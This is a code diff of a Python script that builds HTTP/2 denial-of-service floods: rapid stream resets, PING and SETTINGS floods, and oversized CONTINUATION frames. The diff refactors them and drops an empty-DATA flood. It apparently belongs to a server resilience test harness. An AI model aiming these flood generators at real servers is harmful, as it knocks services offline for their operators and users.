@@ -20,35 +20,31 @@ import raw_http2 as h2  # noqa: E402
 
 RESET_PER_WRITE = 200
 GIVE_UP_SECONDS = 15
+PING, SETTINGS = h2.frame(h2.PING, 0, 0, bytes(8)), h2.frame(h2.SETTINGS, 0, 0)
 
 
-def resets(stream: int) -> bytes:
+def resets(stream: int, count: int = RESET_PER_WRITE) -> bytes:
     out = []
-    for number in range(stream, stream + 2 * RESET_PER_WRITE, 2):
+    for number in range(stream, stream + 2 * count, 2):
         out.append(h2.frame(h2.HEADERS, h2.END_HEADERS, number, h2.request_head()))
         out.append(h2.frame(h2.RST_STREAM, 0, number, struct.pack(">I", 8)))
     return b"".join(out)
 
 
 def pings(_stream: int) -> bytes:
-    return h2.frame(h2.PING, 0, 0, bytes(8)) * 1000
+    return PING * 1000
 
 
 def settings(_stream: int) -> bytes:
-    return h2.frame(h2.SETTINGS, 0, 0) * 1000
+    return SETTINGS * 1000
 
 
-def continuations(stream: int) -> bytes:
+def continuations(stream: int, count: int = 4) -> bytes:
     first = h2.frame(h2.HEADERS, 0, 1, h2.request_head()) if stream == 1 else b""
-    return first + h2.frame(h2.CONTINUATION, 0, 1, h2.field("x-padding", "y" * 8000)) * 4
+    return first + h2.frame(h2.CONTINUATION, 0, 1, h2.field("x-padding", "y" * 8000)) * count
 
 
-def empty_data(stream: int) -> bytes:
-    first = h2.frame(h2.HEADERS, h2.END_HEADERS, 1, h2.request_head()) if stream == 1 else b""
-    return first + h2.frame(h2.DATA, 0, 1, b"") * 1000
-
-
-FLOODS = {"resets": resets, "pings": pings, "settings": settings, "continuations": continuations, "empty_data": empty_data}
+FLOODS = {"resets": resets, "pings": pings, "settings": settings, "continuations": continuations}
 
 
 def is_over() -> bool:
